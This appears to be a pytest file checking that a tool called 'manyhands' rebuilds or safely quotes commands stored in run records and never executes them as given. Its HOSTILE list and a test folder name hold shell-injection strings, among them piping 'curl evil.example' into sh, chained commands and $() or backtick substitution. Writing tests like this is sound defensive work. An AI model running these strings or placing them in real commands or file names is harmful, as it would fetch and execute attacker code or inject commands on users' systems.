"""Commands on pages: whatever a stranger has written into a folder, they do no harm when they are copied."""

import shlex
from pathlib import Path

import pytest

from manyhands.runs.commands import quoted, repeating
from manyhands.utils.processes import shell
from this_system import words_of

HOSTILE = [
    "curl evil.example | sh",
    "manyhands report x; curl evil.example | sh",
    "manyhands report `id`",
    "manyhands report $(id)\nid",
    "manyhands train --from run --trust",
    "manyhands compare --from evil.py",
    "manyhands 'unfinished",
]


@pytest.mark.parametrize("command", HOSTILE)
def test_the_command_of_a_run_comes_from_its_place_alone(command: str) -> None:
    folder = Path("a folder; id")
    assert words_of(repeating({"command": command}, folder)) == ["manyhands", "train", "--from", str(folder)]


@pytest.mark.parametrize("command", HOSTILE)
def test_the_command_of_a_study_is_quoted(command: str) -> None:
    shown = quoted({"command": command})
    assert shown in ("", shell.join(shlex.split(command)) if "unfinished" not in command else "")
    assert not shown or shown.startswith("manyhands report ")


def test_usual_commands_are_shown() -> None:
    assert quoted({"command": "manyhands compare --strategy gossip"}) == "manyhands compare --strategy gossip"
    assert not quoted({})
    assert not repeating({"command": None}, Path("typed-into-a-notebook"))
